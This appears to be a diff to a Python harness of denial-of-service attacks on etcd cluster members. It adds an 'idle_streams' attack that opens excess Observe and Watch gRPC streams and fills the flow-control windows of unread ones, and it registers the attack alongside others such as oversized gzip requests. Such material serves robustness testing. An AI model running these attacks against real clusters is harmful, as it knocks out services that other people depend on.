@@ -212,6 +212,19 @@ async def idle_calls(member: Member) -> None:
     await asyncio.gather(*(member.send(name, *messages, calls=250) for name in methods))
 
 
+async def idle_streams(member: Member) -> None:
+    """Open more streams than the node accepts. Then fill the windows of those that do not read."""
+    observe = etcd.LeaderRequest(name=b"none").SerializeToString()
+    watch = etcd.WatchRequest(create_request={"key": b"none"}).SerializeToString()
+    kinds = (("/v3electionpb.Election/Observe", observe, bytes(60_000)), (_WATCH, watch))
+
+    async def send(delay: float, method: str, *messages: bytes) -> None:
+        await asyncio.sleep(delay)  # otherwise most calls would end in gRPC's queue of new calls
+        await member.send(method, *messages, calls=400)
+
+    await asyncio.gather(*(send(0.5 * n, *kinds[n < 24]) for n in range(40)))
+
+
 async def compressed_requests(member: Member) -> None:
     data = gzip.compress(bytes(7 * MIB))
     async with member.raw() as connection:
@@ -269,6 +282,7 @@ ATTACKS: tuple[Attack, ...] = (
     many_ranges,
     compressed_requests,
     idle_calls,
+    idle_streams,
     many_watches,
     unread_renewals,
     small_proposals,
